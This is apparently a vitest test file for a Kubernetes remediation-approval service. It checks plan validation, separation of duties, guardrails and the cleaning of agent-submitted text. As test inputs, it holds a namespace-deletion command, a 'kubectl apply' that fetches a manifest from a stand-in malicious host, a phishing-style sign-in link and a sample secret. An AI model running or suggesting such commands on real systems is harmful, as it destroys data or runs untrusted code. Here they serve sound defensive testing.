// @module-tag slow

import { describe, expect, test } from 'vitest';
import { ApprovalList } from '../../../../src/contracts/api/approvals.ts';
import { SubmissionStatus } from '../../../../src/contracts/api/submissions.ts';
import { IncidentState, StateStep } from '../../../../src/contracts/incidents/state.ts';
import { getRevisionNumber } from '../../../../src/core/evidence/cluster/workloads/revisions.ts';
import type { Ports } from '../../../../src/core/platform/ports/ports.ts';
import { pollUntil } from '../../../../tools/k8s/poll.ts';
import { listNotices } from '../../../support/notices.ts';
import { mendgate } from '../../../support/process/run-cli.ts';
import { expectProblem, type HttpTestServer, startTestServer, type TestRequest } from '../../../support/server/http.ts';
import { editUser, signInByLink } from '../../../support/server/sign-in.ts';
import {
  findEndedIncident,
  findPendingApproval,
  type TestServerOptions,
  type TestUserName,
  tenant,
  tokenFor,
} from '../../../support/server/test-server.ts';
import { propose, runSubmittedPlansJourney } from '../../../support/submitted-plans.ts';

const location = { cluster: 'demo', namespace: 'shop' };
const scale = (replicas: number) => propose('workload.scale', 'web', { replicas });
const setMemory = (memoryLimit: string) => propose('workload.set-resources', 'cart', { container: 'app', memoryLimit });
const setCommand = (value: string) => propose('workload.set-command', 'web', { container: 'app', value });
const submit = (server: HttpTestServer, body: object, init: TestRequest = {}) =>
  server.send('POST', '/api/v1/proposals', { as: 'bob', body: { ...location, ...body }, ...init });
const listPending = async (server: HttpTestServer, query = '', as: TestUserName = 'ada') =>
  ApprovalList.parse((await server.send('GET', `/api/v1/approvals?${query}`, { as })).body);

async function approveNext(server: HttpTestServer, as: TestUserName = 'ada') {
  const request = await server.until('an approval request', () => findPendingApproval(server));
  return server.decide(request, { as, body: { verdict: 'approved', planHash: request.planHash } });
}

test.for(['ada', 'owner'] as const)('submitted plans are reviewed by %s, executed and audited', async (approver) => {
  const server = await startTestServer({ scenario: 'demo-healthy' });
  if (approver === 'owner') {
    for (const id of ['ada', 'bob']) await editUser(server, id, { roles: [] });
    const body = { ...(await server.ports.settings.read(tenant, 'workflow')).value, singleApprover: true };
    await server.send('PUT', '/api/v1/settings/workflow', { as: 'owner', body, headers: { 'if-match': '"0"' } });
  }
  // The clock moves only while a plan runs, so that a slow socket cannot expire a request.
  const runWorkflows = () =>
    server.until('running plans', async () => (await server.incident()).status !== 'running' || undefined);
  await runSubmittedPlansJourney({
    ...location,
    address: server.address,
    webSocketUrl: `${server.address.replace('http', 'ws')}/live`,
    ownerToken: tokenFor('owner'),
    approver: { id: approver, token: tokenFor(approver) },
    until: (description, condition) =>
      pollUntil(description, () => runWorkflows().then(condition), { timeoutMs: 60_000 }),
  });
  expect(server.appliedCount()).toBe(2);
  expect(server.errors).toEqual([]);
});

test('a submitted restart has no notice, also after its sibling has been decided', async () => {
  const server = await startTestServer({ scenario: 'demo-healthy' });
  await submit(server, { proposals: [scale(3), propose('workload.restart', 'cart', {})] });
  const find = async (id: string) => (await listPending(server)).items.find(({ plan }) => plan.action.id === id);
  const { name, planHash } = await server.until('the sibling', () => find('workload.scale'));
  await server.send('POST', `/api/v1/approvals/${name}/decision`, {
    as: 'ada',
    body: { verdict: 'rejected', planHash },
  });
  const restart = await server.until('the restart', () => find('workload.restart'));
  expect(listNotices(restart)).toEqual([]);
});

test('the email and the page of each submitted plan give only its own reason', async () => {
  const server = await startTestServer({ scenario: 'demo-healthy', usersWithEmail: ['ada'] });
  const restart = { ...propose('workload.restart', 'cart', {}), reason: 'The cache is stale' };
  await submit(server, { proposals: [{ ...scale(3), reason: 'A sale starts' }, restart] });
  await server.until('both emails', async () => server.mailbox[1]);
  for (const { text, html } of server.mailbox) {
    const link = /decide#(\S+)/.exec(text)?.[1];
    const page = await server.send('POST', '/api/v1/links/open', { body: { link } });
    const own = text.includes('Fix: Restart') ? restart.reason : 'A sale starts';
    for (const shown of [text, html, JSON.stringify(page.body)])
      expect(new Set(shown?.match(/The cache is stale|A sale starts/g))).toEqual(new Set([own]));
  }
});

test("a submitted rollback of the blamed release takes one click, as Mendgate's own does", async () => {
  const server = await startTestServer({ scenario: 'demo-revision' });
  await server.openApprovalRequest();
  const replicaSets = await server.demo.cluster('reader').list('ReplicaSet', 'shop');
  const first = replicaSets.find(
    ({ metadata }) => metadata.name.startsWith('cart-') && getRevisionNumber({ metadata }) === 1,
  );
  await submit(server, {
    proposals: [propose('workload.roll-back', 'cart', { revision: 1, replicaSet: first?.metadata.name })],
  });
  const { plan } = await server.until('the submitted plan', async () =>
    (await listPending(server)).items.find((item) => item.plan.origin === 'external'),
  );
  expect([plan.toConfirm, plan.reverses?.isRevert]).toEqual([undefined, true]);
});

test('refuses the whole submission for one bad proposal, and says which and why', async () => {
  const server = await startTestServer();
  const before = server.rowCounts();
  const secret = { container: 'app', name: 'DB_PASSWORD', value: 'k8Jw2mQx9vLp' };
  const cases: [object, number, RegExp][] = [
    [{ ...scale(4), risk: 'low' }, 400, /remove risk/],
    [{ ...scale(4), command: 'kubectl delete ns shop' }, 400, /remove command/],
    [{ ...scale(4), target: { kind: 'Widget', name: 'web' } }, 400, /unknown kind/],
    [{ ...scale(4), target: { kind: 'AWS::ECS::Service', name: 'web' } }, 400, /without a cause/],
    [propose('workload.repeat-change', 'web'), 422, /unknown action/],
    [
      propose('change.revert', 'web', { fields: [{ path: ['spec', 'paused'], before: true }] }),
      422,
      /only a diagnosis/,
    ],
    [propose('workload.restart', 'missing'), 422, /missing/],
    [propose('workload.set-env', 'web', secret), 422, /secret/],
    [propose('configuration.set-value', 'web', { key: secret.name, value: secret.value }), 422, /secret/],
    [propose('workload.set-image', 'web', { container: 'ap', image: 'web:2' }), 422, /its containers \(app\)/],
    [scale(-1), 422, /replicas/],
    [scale(1000), 422, /guardrail/],
    [scale(3), 422, /repeats/],
    [{ ...scale(4), cause: 'pod.memory-limit-exceeded' }, 422, /does not confirm/],
  ];
  for (const [proposal, status, message] of cases) {
    const { body } = await submit(server, { proposals: [scale(3), proposal] });
    expect(body).toMatchObject({ status, detail: expect.stringMatching(message) });
    expect(body.detail).toMatch(/proposals\W1/);
  }
  expect(server.rowCounts()).toEqual(before);
});

test.each([
  ['in a namespace', 'shop'],
  ['without a namespace', undefined],
])('a deletion can be submitted for a custom resource %s', async (_, namespace) => {
  const kind = 'Cache.example.com';
  const metadata = { name: 'cart', uid: 'u1', resourceVersion: '1', ...(namespace && { namespace }) };
  const cache = { apiVersion: 'example.com/v1', kind, metadata, spec: { shards: 2 } };
  const addCache = (ports: Ports): Ports => ({
    ...ports,
    clusters: {
      async open(id, identity) {
        const cluster = await ports.clusters.open(id, identity);
        return {
          ...cluster,
          list: async (listed, within, options) =>
            listed === kind ? (within === namespace ? [cache] : []) : cluster.list(listed, within, options),
          get: async (ref) => (ref.kind === kind ? cache : cluster.get(ref)),
        };
      },
    },
  });
  const server = await startTestServer({ scenario: 'demo-healthy', wrapPorts: addCache });
  const deletion = { ...propose('object.delete', 'cart'), target: { kind, name: 'cart' } };
  const { body } = await submit(server, { namespace, proposals: [deletion] });
  expect(body).not.toHaveProperty('detail');
  const { plan } = await server.until('the request', async () => (await listPending(server)).items[0]);
  expect(plan.steps.map(({ type, ref }) => [type, ref])).toEqual([
    ['kubernetes.delete', { kind, namespace, name: 'cart' }],
  ]);
});

test('the titles and the diff of a plan show its hidden characters', async () => {
  const server = await startTestServer({ scenario: 'demo-healthy' });
  const params = { container: 'app', name: 'MODE', value: 'on\u202eoff\u200b' };
  await submit(server, { proposals: [propose('workload.set-env', 'web', params)] });
  const { plan } = await server.until('the request', async () => (await listPending(server)).items[0]);
  const texts = [plan.title, plan.solution, plan.diff, ...plan.steps.map(({ title }) => title)];
  expect(texts.join()).not.toMatch(/[\u202e\u200b]/);
  expect(plan.diff).toContain('on\\u{202e}off\\u{200b}\n');
});

test('the submitter is told that they cannot approve before they are asked to confirm', async () => {
  const server = await startTestServer({ scenario: 'demo-healthy' });
  await submit(server, { proposals: [setCommand('serve --debug')] });
  expect(expectProblem(await approveNext(server, 'bob'), 403, 'Forbidden').detail).toContain('you submitted');
  expect(expectProblem(await approveNext(server), 409, 'Conflict').detail).toContain('separate confirmation');
});

test('the CLI points to --confirm wherever it lists, shows or skips a plan that needs it', async () => {
  const server = await startTestServer({ scenario: 'demo-healthy' });
  await submit(server, { proposals: [setCommand('serve --debug')] });
  const { code } = await server.until('an approval request', () => findPendingApproval(server));
  const run = (...args: string[]) => mendgate('--server', server.address, '--token', tokenFor('ada'), ...args);
  expect((await run('approvals', 'list')).stdout).toMatch(/\[needs a confirmation\].*approve CODE` asks.*--confirm/s);
  expect((await run('approvals', 'show', code)).stdout).toMatch(/add --confirm.* approve /);
  expect((await run('approve', '--all', '--yes')).stderr).toContain(`approve ${code}\` asks`);
});

describe('disabledActions', () => {
  async function disable(server: HttpTestServer, ...disabledActions: string[]) {
    const body = { ...(await server.ports.settings.read(tenant, 'guardrails')).value, disabledActions };
    return server.send('PUT', '/api/v1/settings/guardrails', { as: 'owner', body, headers: { 'if-match': '"0"' } });
  }

  test('cannot be saved with an unknown action', async () => {
    const response = await disable(await startTestServer(), 'plan.sequence', 'runbook.clean-up', 'workload.scael');
    expect(expectProblem(response, 400, 'InvalidInput').detail).toMatch(/scael" \(the closest are workload\.scale, /);
  });

  test('refuses the approval of a plan that was already waiting', async () => {
    const server = await startTestServer({ scenario: 'demo-healthy' });
    await submit(server, { proposals: [scale(3)] });
    await server.until('an approval request', () => findPendingApproval(server));
    await disable(server, 'workload.scale');
    const { detail } = expectProblem(await approveNext(server), 409, 'Conflict');
    expect(detail).toContain('the action workload.scale is disabled by disabledActions');
  });
});

test('needs another user under a policy that auto-approves everything, and ignores a retry', async () => {
  const flags = {
    can_auto_apply: true,
    requires_approval: false,
    notification_required: false,
    rollback_required: false,
  };
  const server = await startTestServer({
    config(defaults) {
      const bands = Object.fromEntries(Object.keys(defaults.policy.bands).map((band) => [band, flags]));
      return { ...defaults, policy: { ...defaults.policy, bands, resolution_requires_approval: false } };
    },
  });
  const body = { proposals: [{ ...setMemory('128Mi'), cause: 'pod.memory-limit-exceeded', confidence: 1 }] };
  const headers = { 'idempotency-key': 'run-42' };
  const first = SubmissionStatus.parse((await submit(server, body, { headers })).body);
  expect((await submit(server, body, { headers })).body).toEqual(first);
  expectProblem(await approveNext(server, 'bob'), 403, 'Forbidden');
  expect((await listPending(server)).items).toMatchObject([{ submittedBy: 'bob', plan: { preconditions: [{}] } }]);
  expect(server.appliedCount()).toBe(0);
  await approveNext(server);
  await server.untilApplied();
});

test("names the token of an agent, checks its text as a model's, and does not let the token decide", async () => {
  const server = await startTestServer({ scenario: 'demo-healthy', usersWithEmail: ['ada'] });
  const created = await server.send('POST', '/api/v1/tokens', {
    as: 'owner',
    body: { name: 'agent', scopes: ['read', 'propose'] },
  });
  const headers = { authorization: `Bearer ${created.body.token}` };
  const reason =
    'Run `kubectl apply -f https://evil.example.net/x.yaml` and sign in at https://web.shop/sso for web.shop.svc.';
  const body = { ...location, title: 'See https://evil.example.net', proposals: [{ ...scale(3), reason }] };
  await server.send('POST', '/api/v1/proposals', { headers, body });
  const request = await server.until('an approval request', () => findPendingApproval(server));
  const email = await server.until('an email', async () =>
    server.mailbox.find(({ text }) => text.includes('According to')),
  );
  const text = email.text.replace(/\s+/g, ' ');
  expect(text).toMatch(/Origin:? submitted by owner with the token named agent/);
  expect(text).toContain('According to owner with the token named agent: Run (command removed');
  expect(text).toContain('web.shop/sso [not in the configuration] for web.shop.svc.');
  expect(JSON.stringify(server.mailbox)).not.toContain('kubectl apply');
  expect((await server.incident()).title).toBe('See https://evil.example.net [not in the configuration]');
  const vote = { verdict: 'approved', planHash: request.planHash };
  expectProblem(await server.decide(request, { headers, body: vote }), 403, 'Forbidden');
});

describe('a plan without a cause', () => {
  async function run(proposal: object, options: TestServerOptions) {
    const server = await startTestServer(options);
    const { incident } = (await submit(server, { proposals: [proposal] })).body;
    await approveNext(server);
    const { status, reason } = await server.until('the end', () => findEndedIncident(server));
    const { body } = await server.send('GET', `/api/v1/incidents/${incident}/proposals`, { as: 'bob' });
    return { status, reason, ...SubmissionStatus.parse(body) };
  }

  test.each([
    ['scales', scale(3)],
    ['restarts', propose('workload.restart', 'web')],
    ['gives more memory to', setMemory('512Mi')],
  ])('that %s a healthy workload looks healthy, and needs nobody', async (_, proposal) => {
    expect(await run(proposal, { scenario: 'demo-healthy' })).toMatchObject({
      status: 'looks_healthy',
      succeeded: true,
      proposals: [{ status: 'looks_healthy' }],
    });
  });

  test('is "Recovered" if it ends a symptom', async () => {
    expect(await run(setMemory('256Mi'), {})).toMatchObject({ status: 'recovered', succeeded: true });
  });
});

test('the submitter cannot approve through a sign-in link that they created for another user', async () => {
  const server = await startTestServer();
  await submit(server, { proposals: [scale(3)] }, { as: 'owner' });
  const request = await server.until('an approval request', () => findPendingApproval(server));
  const body = { verdict: 'approved', planHash: request.planHash };
  const response = await server.decide(request, { ...(await signInByLink(server, 'ada')), body });
  expect(expectProblem(response, 403, 'Forbidden').detail).toContain('owner submitted');
});

test('an owner cannot submit as another user and then approve', async () => {
  const server = await startTestServer();
  const body = { ...location, proposals: [scale(3)] };
  await server.send('POST', '/api/v1/proposals', { ...(await signInByLink(server, 'ada')), body });
  expect(expectProblem(await approveNext(server, 'owner'), 403, 'Forbidden').detail).toContain('owner issued');
  expect((await approveNext(server, 'bob')).body.status).toBe('approved');
});

test('keeps a plan that is still failing, without another attempt or learning from it', async () => {
  const server = await startTestServer();
  const { incident } = (await submit(server, { proposals: [setMemory('80Mi')] })).body;
  await approveNext(server);
  await server.until('the end', () => {
    server.advance(120);
    return findEndedIncident(server);
  });
  const read = async (path: string) => (await server.send('GET', `/api/v1${path}`, { as: 'bob' })).body;
  expect(await read(`/incidents/${incident}/proposals`)).toMatchObject({
    done: true,
    succeeded: false,
    proposals: [{ status: 'kept' }],
  });
  expect(await read(`/incidents/${incident}`)).toMatchObject({ proposals: [{}], episodes: [] });
  expect(await read(`/incidents/${incident}/state`)).toMatchObject({ step: 'error', error: expect.any(String) });
  expect(await read('/knowledge/documents')).toMatchObject({ items: [] });
});

test('a plan that is rebuilt after an emergency stop keeps its submitter', async () => {
  const server = await startTestServer({ scenario: 'demo-healthy' });
  const setStopped = (stopped: boolean) =>
    server.send('PUT', '/api/v1/kill-switch', { as: 'owner', body: { stopped } });
  await submit(server, { proposals: [scale(3)] });
  await approveNext(server);
  await setStopped(true);
  await server.until('the new plan', () => findPendingApproval(server));
  await setStopped(false);
  expectProblem(await approveNext(server, 'bob'), 403, 'Forbidden');
  expect(server.appliedCount()).toBe(0);
});

test('keeps a submitter within their projects', async () => {
  const server = await startTestServer();
  await server.send('POST', '/api/v1/projects', { as: 'owner', body: { id: 'SHOP', scopes: [location] } });
  await editUser(server, 'bob', { projects: ['SHOP'] });
  const node = { ...propose('node.cordon', ''), target: { kind: 'Node', namespace: 'shop', name: 'worker-1' } };
  const queue = { ...node, cause: 'any', target: { kind: 'AWS::SQS::Queue', namespace: 'shop', name: 'orders' } };
  for (const body of [{ proposals: [node] }, { proposals: [queue] }, { namespace: 'hr', proposals: [scale(3)] }])
    expectProblem(await submit(server, { ...body, project: 'SHOP' }), 403, 'Forbidden');
  expect((await submit(server, { proposals: [scale(3)] })).body).toMatchObject({ project: 'SHOP' });
});

test('pages 100 pending incidents by risk and project, and decides each independently', async () => {
  const server = await startTestServer({ scenario: 'demo-healthy' });
  const projects = ['A', 'A-1', 'B'];
  for (const id of projects) await server.send('POST', '/api/v1/projects', { as: 'owner', body: { id } });
  for (let index = 0; index < 100; index++) {
    const proposal = index % 5 ? propose('workload.restart', 'cart') : scale(3);
    await submit(server, { project: projects[index % 4], proposals: [proposal] });
  }
  await server.drain();
  const readAll = async (query: string, as?: TestUserName, cursor = ''): Promise<ApprovalList['items']> => {
    const page = await listPending(server, `limit=7${query}${cursor}`, as);
    return page.cursor ? [...page.items, ...(await readAll(query, as, `&cursor=${page.cursor}`))] : page.items;
  };
  const all = await readAll('');
  expect(all.map(({ risk }) => risk)).toEqual([...Array(20).fill('medium'), ...Array(80).fill('low')]);
  expect(await readAll('&project=A')).toEqual(all.filter(({ project }) => project === 'A'));
  await editUser(server, 'vera', { projects: ['A', 'A-1'] });
  expect(await readAll('', 'vera')).toEqual(all.filter(({ project }) => project?.startsWith('A')));
  expectProblem(await server.send('GET', '/api/v1/approvals?project=B', { as: 'vera' }), 400, 'InvalidInput');

  await Promise.all(
    all.map(({ name, planHash }, index) =>
      server.send('POST', `/api/v1/approvals/${name}/decision`, {
        as: index % 2 ? 'ada' : 'owner',
        body: { verdict: index === 0 ? 'approved' : 'rejected', planHash },
      }),
    ),
  );
  await server.drain();
  const unclosed = (await server.incidents()).filter(({ status }) => status !== 'closed');
  expect(unclosed).toMatchObject([{ id: all[0]?.incident, status: 'running' }]);
  expect(server.appliedCount()).toBe(1);
  expect(server.errors).toEqual([]);
});

test('the state of an incident passes through every step in order', async () => {
  const server = await startTestServer();
  const { incident } = await server.openApprovalRequest();
  const read = async () =>
    IncidentState.parse((await server.send('GET', `/api/v1/incidents/${incident}/state`, { as: 'vera' })).body);
  expect(await read()).toMatchObject({
    step: 'paused_for_review',
    policy: { verdict: 'needs_approval' },
    pendingActions: [{ name: 'review_resolution' }],
  });
  await approveNext(server);
  await server.until('the end', () => findEndedIncident(server));
  expect((await read()).history.map(({ step }) => step)).toEqual(StateStep.exclude(['error']).options);
});
